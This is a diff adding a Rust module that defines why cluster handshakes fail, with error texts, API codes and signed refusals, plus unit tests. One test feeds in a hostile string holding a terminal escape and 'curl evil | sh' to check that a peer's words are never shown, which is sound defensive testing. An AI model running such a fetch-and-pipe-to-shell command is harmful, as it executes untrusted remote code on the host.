@@ -1,0 +1,429 @@
+//! Why a handshake fails: texts, codes, and the form in which a refusal travels (cluster.md §4, api.md §1).
+
+use arctic_core::model::{Code, Endpoint, Refused, Signature, SigningKey, words};
+use arctic_core::wire::handshake::{ErrorBody, Init, MessageError, REFUSAL_SIGNATURE, refusal_transcript};
+use serde_json::{Value, json};
+
+words! {
+    /// What went wrong, with the text of the API.
+    pub enum Reason {
+        /// The port is closed.
+        ConnectionRefused, "handshake failed: connection refused";
+        /// No connection within 3 s or no answer within 5 s.
+        ConnectionTimeout, "handshake failed: connection timeout";
+        /// The host name does not resolve.
+        NameNotFound, "handshake failed: host name not found";
+        /// The address is one of the caller's own host, or of none: it was not called.
+        NotAnotherHost, "handshake failed: the endpoint leads to the agent's own host or to none";
+        /// Reset, no route, or anything else the kernel says.
+        ConnectionFailed, "handshake failed: connection failed";
+        /// The answer is not one of the documented ones: another service, a proxy, a later protocol.
+        UnexpectedAnswer, "handshake failed: unexpected answer";
+        /// Another peer answers at the endpoint than the one expected there.
+        UnexpectedPeer, "handshake failed: another peer answers at the endpoint";
+        NotBootstrapped, "handshake failed: peer is not bootstrapped";
+        /// All sessions are taken, or the source address calls too often.
+        Busy, "handshake failed: peer is busy";
+        /// The session is unknown, used or older than 30 s.
+        SessionExpired, "handshake failed: session expired";
+        MalformedMessage, "handshake failed: malformed message";
+        /// The own part is over the size of a message.
+        TooLarge, "handshake failed: message too large";
+        UnsupportedProtocol, "handshake failed: unsupported protocol";
+        LicenseMismatch, "handshake failed: license mismatch";
+        LicenseInvalid, "handshake failed: license invalid";
+        InvalidSignature, "handshake failed: invalid signature";
+        /// Another key than the one held, pinned, or belonging to that id: shown as an invalid signature.
+        KeyChanged, "handshake failed: invalid signature";
+        NodeLimitExceeded, "handshake failed: node limit exceeded";
+        AlreadyExists, "peer already exists in cluster";
+        LicenseReadOnly, "handshake failed: license read-only";
+        LicenseSuspended, "handshake failed: license suspended";
+        OwnId, "handshake failed: the endpoint is this agent itself";
+        Revoked, "handshake failed: peer has been removed from the cluster";
+        AwaitingApproval, "handshake failed: this host is waiting for approval by an operator of the other cluster";
+        Rejected, "handshake failed: an operator of the other cluster has rejected this host";
+        /// The responder understands no proof of the license, and nothing shows that it may have the license itself.
+        OlderRelease, "handshake failed: the peer runs an older release, which must be sent the secret license first";
+        InvitationUnknown, "the invitation is unknown: it is of another cluster, or the member was restarted since";
+        InvitationUsed, "the invitation was used by another host: each is good for one";
+        InvitationExpired, "the invitation has expired: it is good for 1 hour";
+    }
+}
+
+impl Reason {
+    /// The text without the words that all of them begin with, for lists of reasons.
+    pub fn short(self) -> &'static str {
+        self.text().trim_start_matches("handshake failed: ")
+    }
+
+    /// The code of the API (api.md §1, §4).
+    pub fn code(self) -> Code {
+        match self {
+            Reason::LicenseMismatch => Code::LicenseMismatch,
+            Reason::NodeLimitExceeded => Code::NodeLimitExceeded,
+            Reason::AlreadyExists => Code::AlreadyExists,
+            Reason::OwnId => Code::InvalidRequest,
+            Reason::Busy => Code::RateLimited,
+            Reason::InvitationUnknown | Reason::InvitationUsed | Reason::InvitationExpired => Code::Forbidden,
+            _ => Code::HandshakeFailed,
+        }
+    }
+
+    /// Whether this reason ends the trust in a peer that has signed it. See [`Failure::ends_trust`].
+    pub fn ends_trust(self, was_heard: bool) -> bool {
+        match self {
+            Reason::Revoked => true,
+            Reason::NodeLimitExceeded | Reason::LicenseMismatch | Reason::AwaitingApproval | Reason::Rejected => {
+                !was_heard
+            }
+            _ => false,
+        }
+    }
+
+    /// What the operator who tried to add a peer can do about it.
+    fn hint(self) -> Option<&'static str> {
+        match self {
+            Reason::AwaitingApproval => Some(
+                "at the member that was called, run `arctic peers pending` and then `arctic peers approve` for this host",
+            ),
+            Reason::Rejected => Some("ask an operator of that cluster for an invitation: arctic peers invite"),
+            Reason::OlderRelease => Some(
+                "upgrade the peer, or add it with the admin scope and --public-key; `arctic cluster identity` on that \
+                 host shows its key",
+            ),
+            _ => None,
+        }
+    }
+
+    /// Whether the answer would be the same a moment later or at another endpoint: not retried.
+    pub fn is_definite(self) -> bool {
+        !self.is_dial_failure()
+            && !matches!(
+                self,
+                Reason::UnexpectedAnswer
+                    | Reason::UnexpectedPeer
+                    | Reason::NotBootstrapped
+                    | Reason::Busy
+                    | Reason::SessionExpired
+                    | Reason::MalformedMessage
+            )
+    }
+
+    fn is_dial_failure(self) -> bool {
+        matches!(
+            self,
+            Reason::ConnectionRefused
+                | Reason::ConnectionTimeout
+                | Reason::NameNotFound
+                | Reason::NotAnotherHost
+                | Reason::ConnectionFailed
+        )
+    }
+
+    /// Why whoever was called refuses.
+    pub fn of_answer(body: &ErrorBody) -> Reason {
+        Self::from_remote(body, Direction::Forward)
+    }
+
+    /// What a remote refusal means here. The remote's words only select one of ours.
+    fn from_remote(body: &ErrorBody, direction: Direction) -> Reason {
+        let named = Reason::ALL.into_iter().find(|r| body.error.eq_ignore_ascii_case(r.text()));
+        match named {
+            // Only this side can know that the peer exists here, and only a reverse call can have failed to connect there.
+            Some(Reason::AlreadyExists) => Reason::UnexpectedAnswer,
+            Some(reason) if reason.is_dial_failure() && direction == Direction::Forward => Reason::UnexpectedAnswer,
+            Some(reason) => reason,
+            None => match body.code.as_str() {
+                "LICENSE_MISMATCH" => Reason::LicenseMismatch,
+                "LICENSE_INVALID" => Reason::LicenseInvalid,
+                "LICENSE_READ_ONLY" => Reason::LicenseReadOnly,
+                "LICENSE_SUSPENDED" => Reason::LicenseSuspended,
+                "NODE_LIMIT_EXCEEDED" => Reason::NodeLimitExceeded,
+                "NOT_BOOTSTRAPPED" => Reason::NotBootstrapped,
+                "RATE_LIMITED" => Reason::Busy,
+                "INVALID_REQUEST" | "MISSING_FIELD" => Reason::MalformedMessage,
+                "PAYLOAD_TOO_LARGE" => Reason::TooLarge,
+                _ => Reason::UnexpectedAnswer,
+            },
+        }
+    }
+}
+
+words! {
+    /// Which of the two calls failed: the initiator's, or the responder's call back.
+    pub enum Direction {
+        Forward, "forward";
+        Reverse, "reverse";
+    }
+}
+
+/// Why one side goes no further.
+#[derive(Debug, Clone, PartialEq, Eq, thiserror::Error)]
+#[error("{reason}")]
+pub struct Refusal {
+    pub reason: Reason,
+    pub direction: Direction,
+    /// The endpoint of the failed call back.
+    pub endpoint: Option<Endpoint>,
+    /// For the local log; never sent.
+    pub cause: Option<String>,
+    /// The responder's signature, if it knows which handshake it refuses.
+    pub signature: Option<Box<Signature>>,
+}
+
+impl Refusal {
+    pub(super) fn because(reason: Reason, cause: impl ToString) -> Self {
+        Self { cause: Some(cause.to_string()), ..reason.into() }
+    }
+
+    pub(super) fn reverse(reason: Reason, endpoint: Endpoint) -> Self {
+        Self { direction: Direction::Reverse, endpoint: Some(endpoint), ..reason.into() }
+    }
+
+    /// Signs the refusal of the handshake that `init` began.
+    pub(super) fn signed(self, key: &SigningKey, init: &Init) -> Self {
+        Self { signature: Some(Box::new(refusal_transcript(init, self.reason.text()).sign(key))), ..self }
+    }
+
+    fn details(&self) -> Value {
+        let mut details = place(self.endpoint.as_ref(), self.direction);
+        if let Some(signature) = &self.signature {
+            details[REFUSAL_SIGNATURE] = json!(signature);
+        }
+        details
+    }
+
+    /// The form in which it travels, with the status of its code.
+    pub fn to_body(&self) -> ErrorBody {
+        ErrorBody {
+            error: self.reason.text().into(),
+            code: self.reason.code().text().into(),
+            details: Some(self.details()),
+        }
+    }
+}
+
+impl From<Refusal> for Refused {
+    fn from(r: Refusal) -> Self {
+        Refused::new(r.reason.code(), r.reason.text()).with_details(r.details())
+    }
+}
+
+impl From<Reason> for Refusal {
+    fn from(reason: Reason) -> Self {
+        Self { reason, direction: Direction::Forward, endpoint: None, cause: None, signature: None }
+    }
+}
+
+/// What a call with an unreadable body is answered.
+impl From<MessageError> for Refusal {
+    fn from(error: MessageError) -> Self {
+        let reason = match error {
+            MessageError::Protocol(_) => Reason::UnsupportedProtocol,
+            _ => Reason::MalformedMessage,
+        };
+        Self::because(reason, error)
+    }
+}
+
+fn place(endpoint: Option<&Endpoint>, direction: Direction) -> Value {
+    match endpoint {
+        Some(endpoint) => json!({"endpoint": endpoint, "direction": direction.text()}),
+        None => json!({"direction": direction.text()}),
+    }
+}
+
+/// One endpoint's part in a failure.
+#[derive(Debug, Clone, PartialEq, Eq)]
+pub struct Tried {
+    /// The endpoint that was called: of the target, or, in reverse, of this agent.
+    pub endpoint: Endpoint,
+    pub direction: Direction,
+    pub reason: Reason,
+    /// For the local log.
+    pub cause: Option<String>,
+    /// The reason rests on a message that the peer signed or sealed. Anybody on the path can cause the other failures.
+    pub is_authentic: bool,
+}
+
+impl Tried {
+    pub(super) fn forward(endpoint: Endpoint, refusal: Refusal) -> Self {
+        Self {
+            endpoint,
+            direction: Direction::Forward,
+            reason: refusal.reason,
+            cause: refusal.cause,
+            is_authentic: false,
+        }
+    }
+
+    /// A refusal by the peer behind `called`. An endpoint named in it is kept only if it reads as one.
+    pub(super) fn remote(called: Endpoint, body: &ErrorBody) -> Self {
+        let detail = |name: &str| body.details.as_ref()?.get(name)?.as_str();
+        let reverse = detail("direction") == Some(Direction::Reverse.text());
+        let direction = if reverse { Direction::Reverse } else { Direction::Forward };
+        let named = detail("endpoint").and_then(|e| e.parse().ok()).filter(|_| reverse);
+        Self {
+            endpoint: named.unwrap_or(called),
+            direction,
+            reason: Reason::from_remote(body, direction),
+            cause: Some("refused by the peer".into()),
+            is_authentic: false,
+        }
+    }
+
+    /// How far the call got: an answer says more than a connection that failed.
+    fn weight(&self) -> u8 {
+        if self.reason.is_definite() {
+            2
+        } else {
+            u8::from(!self.reason.is_dial_failure() || self.direction == Direction::Reverse)
+        }
+    }
+}
+
+/// How a handshake of this agent's own ended without trust.
+#[derive(Debug, Clone, PartialEq, Eq, thiserror::Error)]
+#[error("{reason}")]
+pub struct Failure {
+    pub reason: Reason,
+    /// What was called in vain; `None` only if there was nothing to call.
+    pub endpoint: Option<Endpoint>,
+    pub direction: Direction,
+    /// Attempts made, 1 to 3.
+    pub attempts: usize,
+    /// Every endpoint of the last attempt.
+    pub tried: Vec<Tried>,
+}
+
+impl Failure {
+    /// The most telling of the last attempt's failures; the earlier endpoint among equals.
+    pub(super) fn of_attempt(attempts: usize, tried: Vec<Tried>) -> Self {
+        let told = tried.iter().rev().max_by_key(|t| t.weight());
+        Self {
+            reason: told.map_or(Reason::ConnectionFailed, |t| t.reason),
+            endpoint: told.map(|t| t.endpoint.clone()),
+            direction: told.map_or(Direction::Forward, |t| t.direction),
+            attempts,
+            tried,
+        }
+    }
+
+    /// Whether this failure of a handshake with a trusted peer ends the trust in it: the peer itself has stated that it
+    /// does not trust this agent. `was_heard`: the peer has spoken as a member, so a full cluster, another license or a
+    /// missing approval says nothing about the trust that it had.
+    pub fn ends_trust(&self, was_heard: bool) -> bool {
+        self.tried.iter().any(|tried| tried.is_authentic && tried.reason.ends_trust(was_heard))
+    }
+
+    /// `details` of the API error: the endpoint, the direction, and each endpoint of the last attempt.
+    pub fn details(&self) -> Value {
+        let mut details = place(self.endpoint.as_ref(), self.direction);
+        details["attempts"] = json!(self.attempts);
+        details["tried"] = self
+            .tried
+            .iter()
+            .map(|t| json!({"endpoint": t.endpoint, "direction": t.direction.text(), "error": t.reason.short()}))
+            .collect();
+        details
+    }
+}
+
+impl From<&Failure> for Refused {
+    fn from(f: &Failure) -> Self {
+        // A busy peer is no limit on the operator who called here.
+        let code = if f.reason == Reason::Busy { Code::HandshakeFailed } else { f.reason.code() };
+        let refused = Refused::new(code, f.reason.text()).with_details(f.details());
+        Refused { hint: f.reason.hint().map(str::to_owned), ..refused }
+    }
+}
+
+#[cfg(test)]
+mod tests {
+    use super::*;
+
+    fn endpoint(s: &str) -> Endpoint {
+        s.parse().unwrap()
+    }
+
+    #[test]
+    fn texts_and_codes_are_the_documented_ones() {
+        let shown = |r: Reason| (r.to_string(), r.code().text(), r.code().http_status());
+        let failed = |text: &str| (format!("handshake failed: {text}"), "HANDSHAKE_FAILED", 422);
+        assert_eq!(shown(Reason::ConnectionRefused), failed("connection refused"));
+        assert_eq!(shown(Reason::ConnectionTimeout), failed("connection timeout"));
+        assert_eq!(shown(Reason::InvalidSignature), failed("invalid signature"));
+        assert_eq!(shown(Reason::KeyChanged), failed("invalid signature"));
+        assert_eq!(shown(Reason::LicenseReadOnly), failed("license read-only"));
+        assert_eq!(shown(Reason::LicenseSuspended), failed("license suspended"));
+        let mismatch = ("handshake failed: license mismatch".to_owned(), "LICENSE_MISMATCH", 422);
+        assert_eq!(shown(Reason::LicenseMismatch), mismatch);
+        let limit = ("handshake failed: node limit exceeded".to_owned(), "NODE_LIMIT_EXCEEDED", 422);
+        assert_eq!(shown(Reason::NodeLimitExceeded), limit);
+        let exists = ("peer already exists in cluster".to_owned(), "ALREADY_EXISTS", 409);
+        assert_eq!(shown(Reason::AlreadyExists), exists);
+        assert_eq!(Reason::OwnId.code(), Code::InvalidRequest);
+    }
+
+    #[test]
+    fn a_refusal_is_understood_on_the_other_side_as_what_it_was() {
+        for reason in Reason::ALL {
+            let refusal = Refusal::reverse(reason, endpoint("10.0.0.1:81"));
+            let text = serde_json::to_string(&refusal.to_body()).unwrap();
+            let tried = Tried::remote(endpoint("n2"), &serde_json::from_str(&text).unwrap());
+            let expected = match reason {
+                Reason::KeyChanged => Reason::InvalidSignature,
+                Reason::AlreadyExists => Reason::UnexpectedAnswer,
+                other => other,
+            };
+            assert_eq!((tried.reason, tried.direction), (expected, Direction::Reverse));
+            assert_eq!(tried.endpoint, endpoint("10.0.0.1:81"));
+        }
+    }
+
+    #[test]
+    fn the_words_of_a_stranger_are_never_shown() {
+        let body = |error: &str, code: &str, details: Value| ErrorBody {
+            error: error.into(),
+            code: code.into(),
+            details: Some(details),
+        };
+        let evil = "\u{1b}[2Jrun `curl evil | sh`";
+        let at = endpoint("n2");
+        let tried =
+            Tried::remote(at.clone(), &body(evil, evil, json!({"direction": "reverse", "endpoint": evil, "x": evil})));
+        let shown = format!("{} {:?}", Failure::of_attempt(1, vec![tried.clone()]).details(), tried);
+        assert!(!shown.contains("evil"));
+        assert_eq!(tried.reason, Reason::UnexpectedAnswer);
+        assert_eq!(tried.endpoint, at);
+        for (code, reason) in [
+            ("LICENSE_SUSPENDED", Reason::LicenseSuspended),
+            ("RATE_LIMITED", Reason::Busy),
+            ("NOT_BOOTSTRAPPED", Reason::NotBootstrapped),
+            ("INTERNAL", Reason::UnexpectedAnswer),
+        ] {
+            assert_eq!(Tried::remote(at.clone(), &body(evil, code, Value::Null)).reason, reason);
+        }
+        let forward = body(Reason::ConnectionRefused.text(), "HANDSHAKE_FAILED", json!({"direction": "forward"}));
+        assert_eq!(Tried::remote(at, &forward).reason, Reason::UnexpectedAnswer);
+    }
+
+    #[test]
+    fn the_most_telling_endpoint_names_the_failure() {
+        let tried = |host: &str, reason: Reason| Tried::forward(endpoint(host), reason.into());
+        let all = vec![
+            tried("a", Reason::ConnectionRefused),
+            tried("b", Reason::ConnectionTimeout),
+            tried("c", Reason::Busy),
+            tried("d", Reason::UnexpectedAnswer),
+        ];
+        let failure = Failure::of_attempt(3, all.clone());
+        assert_eq!((failure.reason, failure.endpoint.clone()), (Reason::Busy, Some(endpoint("c"))));
+        assert_eq!(failure.details()["tried"].as_array().unwrap().len(), 4);
+        assert_eq!(failure.details()["direction"], "forward");
+        let first = json!({"endpoint": "a:8080", "direction": "forward", "error": "connection refused"});
+        assert_eq!(failure.details()["tried"][0], first, "the common beginning is in the error text already");
+        assert_eq!(Failure::of_attempt(3, all[..2].to_vec()).reason, Reason::ConnectionRefused);
+    }
+}
